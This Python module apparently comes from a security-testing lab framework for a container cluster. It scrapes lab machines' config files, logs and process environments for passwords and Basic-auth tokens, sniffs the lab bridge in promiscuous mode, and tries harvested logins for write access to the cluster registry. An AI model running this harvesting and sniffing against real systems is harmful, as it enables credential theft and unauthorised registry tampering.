"""Finds logins on lab machines and on the lab's bridge, and tries them at the cluster's registry."""

import base64
import http.client
import re
import select
import socket
import ssl
import threading
from collections.abc import Iterator
from contextlib import closing, contextmanager

from sealab.command import run
from sealab.machines import Lab, Machine

PUSH_PORT, PULL_PORT = 5000, 5003
PLACES = "/etc /root /tmp /var/log /var/lib/sealcluster /var/lib/sealos /var/lib/kubelet /run/systemd"
_ALL_PROTOCOLS = 3
_BASIC = re.compile(rb"Basic ([A-Za-z0-9+/]{16,}={0,2})")


def search(machine: Machine, pattern: str) -> bytes:
    """Returns the matching lines of the machine's text files and of its processes' environments, with their paths."""
    command = f'read -r p; grep -rIsE -D skip -e "$p" {PLACES}; grep -zsE -e "$p" /proc/[0-9]*/environ'
    return machine.exec(command, input=f"{pattern}\n".encode(), check=False).stdout


def logins_on(machine: Machine) -> set[str]:
    """Returns everything on the machine that looks like a login, and each of these passwords with the user admin."""
    text = search(machine, "Basic |[pP]assword.? ?[:=]|^[a-z0-9-]+:[^: ]{16,}$")
    found = {base64.b64decode(code + b"==") for code in _BASIC.findall(text) if len(code) % 4 == 0}
    found |= set(re.findall(rb"(?m):([a-z0-9-]+:[^:\s]{16,})$", text))
    passwords = {login.partition(b":")[2] for login in found} | set(re.findall(rb"""assword.? ?[:=] ?["']?([\w-]{6,})""", text))
    return {login.decode(errors="replace") for login in found | {b"admin:" + password for password in passwords}}


def basic(login: str) -> str:
    """Returns ``user:password`` as a header has it."""
    return base64.b64encode(login.encode()).decode()


def ask(registry: Machine, port: int, login: str, method: str, path: str, body: bytes = b"", kind: str = "") -> http.client.HTTPResponse:
    """Sends one request to a registry on this machine."""
    connection = http.client.HTTPConnection(registry.address, port, timeout=30)
    if port == PULL_PORT:
        context = ssl.create_default_context(cafile=registry.rootfs / "etc/cluster-registry/ca.crt")
        connection.sock = context.wrap_socket(socket.create_connection((registry.address, port), 30), server_hostname="sealos.hub")
    with closing(connection):
        connection.request(
            method, path, body, {"Authorization": f"Basic {basic(login)}", "Content-Type": kind or "application/octet-stream"}
        )
        response = connection.getresponse()
        response.read()
        return response


def can_write(registry: Machine, login: str, ports: tuple[int, ...] = (PUSH_PORT, PULL_PORT)) -> bool:
    """Tells whether the login gets anything but a refusal for an upload, a new tag or a deletion, in an unused repository."""
    requests = (("POST", "blobs/uploads/"), ("PUT", "manifests/v1"), ("DELETE", f"manifests/sha256:{'0' * 64}"))
    answers = {ask(registry, port, login, method, f"/v2/trial/{path}").status for port in ports for method, path in requests}
    return not answers <= {http.client.UNAUTHORIZED, http.client.METHOD_NOT_ALLOWED}


@contextmanager
def capture(lab: Lab) -> Iterator[list[bytes]]:
    """Collects the small frames that cross the lab's bridge. Requests are small, and downloads would fill the memory."""
    frames: list[bytes] = []
    ended = threading.Event()

    def collect() -> None:
        while not ended.is_set():
            if select.select([tap], [], [], 0.2)[0] and len(frame := tap.recv(4096)) < 4096:
                frames.append(frame)

    with socket.socket(socket.AF_PACKET, socket.SOCK_RAW, 0) as tap:
        tap.setsockopt(socket.SOL_SOCKET, socket.SO_RCVBUF, 64 << 20)
        tap.bind((lab.layout.bridge, _ALL_PROTOCOLS))
        run("ip", "link", "set", lab.layout.bridge, "promisc", "on")
        thread = threading.Thread(target=collect)
        thread.start()
        try:
            yield frames
        finally:
            ended.set()
            thread.join()
            run("ip", "link", "set", lab.layout.bridge, "promisc", "off")


@contextmanager
def pulling(machine: Machine, image: str) -> Iterator[list[str]]:
    """Pulls an image again and again. Afterwards the list has the last line of each pull."""
    script = f"while :; do crictl pull {image} 2>&1 | tail -n 1 >>/run/pulls; sleep 0.3; done"
    machine.exec(f"rm -f /run/pulls; systemd-run --collect --unit=pulls sh -c '{script}'")
    results: list[str] = []
    try:
        yield results
    finally:
        results += machine.exec("cat /run/pulls; systemctl stop pulls").stdout.decode().splitlines()
